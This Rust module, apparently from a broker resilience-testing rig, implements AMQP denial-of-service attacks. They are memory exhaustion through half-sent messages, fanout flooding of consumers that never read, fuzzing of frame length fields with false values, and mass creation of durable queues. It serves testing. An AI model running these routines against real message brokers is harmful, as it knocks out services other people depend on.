// SPDX-License-Identifier: Apache-2.0
//! AMQP attacks: unfinished messages, stalled consumers, false lengths, tens of thousands of queues.
//!
//! Owns: their counts and sizes.
//! Must not know: the broker's limits.

use super::raw::{ATTACKER, WaveContext};
use super::words;
use rig::amqp::connection::{Connection, LinkError};
use rig::amqp::frames::{self, Arguments, Properties};
use rig::amqp::queue::{self, Queue};
use std::time::Duration;

/// Last octet of the attackers' address.
const HOST: u8 = 12;
/// Below the negotiated frame size of every broker.
const CHUNK_BYTES: usize = 100_000;

const HALF_SENT_CONNECTIONS: usize = 64;
const HALF_SENT_BYTES: u64 = 15 << 20;

const CONSUMERS: usize = 200;
/// The fanout exchange, which copies each message to every bound queue.
const EVERYBODY: &str = "amq.fanout";

/// False lengths to write at each byte position.
const LIES: &[&[u8]] =
    &[&[0xff], &[0x7f, 0xff, 0xff, 0xff], &[0x80, 0, 0, 0], &[0, 1, 0xff, 0xf0], &[0xff; 8], &[0, 0, 0, 0, 0, 0, 0, 0]];

const QUEUES: u64 = 60_000;
const QUEUES_A_CONNECTION: u64 = 2_000;

/// An attacker's connection.
fn connect(field: &WaveContext) -> Result<Connection, LinkError> {
    Connection::log_in(field.connect_amqp(HOST)?, ATTACKER, ATTACKER)
}

/// Opens a non-blocking attacker connection.
fn open(field: &WaveContext) -> Result<Connection, LinkError> {
    let connection = connect(field)?;
    connection.set_nonblocking()?;
    Ok(connection)
}

/// Sends large unfinished messages that together exceed the memory cap.
pub fn half_sent(field: &WaveContext) -> Result<String, String> {
    let chunk = vec![7; CHUNK_BYTES];
    let mut connections: Vec<(Connection, u64)> = Vec::new();
    let mut taken: u64 = 0;
    let mut closed: u64 = 0;
    while !field.over() {
        if connections.len() < HALF_SENT_CONNECTIONS
            && let Ok(mut connection) = open(field)
        {
            let announced = HALF_SENT_BYTES + CHUNK_BYTES as u64;
            frames::put_beginning(&mut connection.out, 0, (b"", b"nobody"), Properties::default(), announced);
            connections.push((connection, HALF_SENT_BYTES));
        }
        let before = taken;
        connections.retain_mut(|(connection, left)| {
            if connection.waiting_bytes() == 0 && *left > 0 {
                frames::put_body(&mut connection.out, &chunk[..chunk.len().min(*left as usize)]);
                *left -= *left.min(&mut (CHUNK_BYTES as u64));
            }
            let waiting = connection.waiting_bytes();
            let is_alive = connection.flush().is_ok();
            taken += (waiting - connection.waiting_bytes()) as u64;
            closed += u64::from(!is_alive);
            is_alive
        });
        if taken == before {
            field.pause(Duration::from_millis(5));
        }
    }
    let all = HALF_SENT_CONNECTIONS as u64 * HALF_SENT_BYTES;
    Ok(format!("{} connections, {} MiB taken of {}, {closed} closed", connections.len(), taken >> 20, all >> 20))
}

/// Publishes to many consumers that each have a queue and never read.
pub fn slow_consumers(field: &WaveContext) -> Result<String, String> {
    let mut consumers = Vec::new();
    let mut failed = 0u64;
    let mut sender = open(field).map_err(words)?;
    let body = vec![7; CHUNK_BYTES];
    let mut sent = 0u64;
    let mut senders = 1u64;
    while !field.over() {
        if consumers.len() < CONSUMERS {
            match consumer(field) {
                Ok(connection) => consumers.push(connection),
                Err(_) => failed += 1,
            }
        }
        if sender.waiting_bytes() == 0 {
            frames::put_message(&mut sender.out, EVERYBODY.as_bytes(), b"", Properties::default(), &body);
            sent += 1;
        }
        if sender.flush().is_err() {
            senders += 1;
            sender = open(field).map_err(words)?;
        } else if sender.waiting_bytes() > 0 {
            field.pause(Duration::from_millis(1));
        }
    }
    Ok(format!("{} consumers, {failed} refused; {sent} messages to each, over {senders} connections", consumers.len()))
}

fn consumer(field: &WaveContext) -> Result<Connection, LinkError> {
    let mut connection = connect(field)?;
    let name = Queue::Transient.declare(&mut connection, "")?;
    let binding = Arguments::default().u16(0).short(&name).short(EVERYBODY).short("").u8(0).table(&[]);
    connection.call(frames::QUEUE_BIND, &binding, frames::QUEUE_BIND_OK)?;
    let consume = Arguments::default().u16(0).short(&name).short("").u8(0).table(&[]);
    connection.call(frames::BASIC_CONSUME, &consume, frames::BASIC_CONSUME_OK)?;
    Ok(connection)
}

/// Sends methods and headers with a false length at every position.
pub fn lies(field: &WaveContext) -> Result<String, String> {
    let mut whole = Vec::new();
    let table = [("x-queue-type", "quorum"), ("x-overflow", "drop-head")];
    let declare = Arguments::default().u16(0).short("flood-lies").u8(2).table(&table);
    frames::put_method(&mut whole, frames::QUEUE_DECLARE, &declare);
    let properties = Properties {
        persistent: true,
        correlation_id: Some(b"number"),
        reply_to: Some(b"nobody"),
        ..Properties::default()
    };
    frames::put_message(&mut whole, b"", b"flood-lies", properties, b"text");
    let mut said = 0u64;
    let mut rounds = 0u64;
    while !field.over() {
        for lie in LIES {
            for place in 0..whole.len() - lie.len() {
                if field.over() {
                    break;
                }
                let mut bytes = whole.clone();
                bytes[place..place + lie.len()].copy_from_slice(lie);
                let mut connection = connect(field).map_err(words)?;
                connection.out.extend_from_slice(&bytes);
                // The broker may close the connection or wait for the announced bytes.
                let _ = connection.flush();
                said += 1;
            }
        }
        rounds += 1;
    }
    Ok(format!("{said} malformed frames, {} full passes", rounds.saturating_sub(1)))
}

/// Durable queues that nobody uses, declared without waiting; then they are deleted again.
pub fn queues(field: &WaveContext) -> Result<String, String> {
    let mut made = 0;
    while !field.over() && made < QUEUES {
        let mut connection = connect(field).map_err(words)?;
        let names = format!("flood-{made}");
        queue::declare_at_once(&mut connection, &names, QUEUES_A_CONNECTION).map_err(words)?;
        made += QUEUES_A_CONNECTION;
    }
    field.pause(Duration::MAX);
    for first in (0..made).step_by(QUEUES_A_CONNECTION as usize) {
        let mut connection = connect(field).map_err(words)?;
        queue::delete_at_once(&mut connection, &format!("flood-{first}"), QUEUES_A_CONNECTION).map_err(words)?;
    }
    Ok(format!("{made} queues"))
}
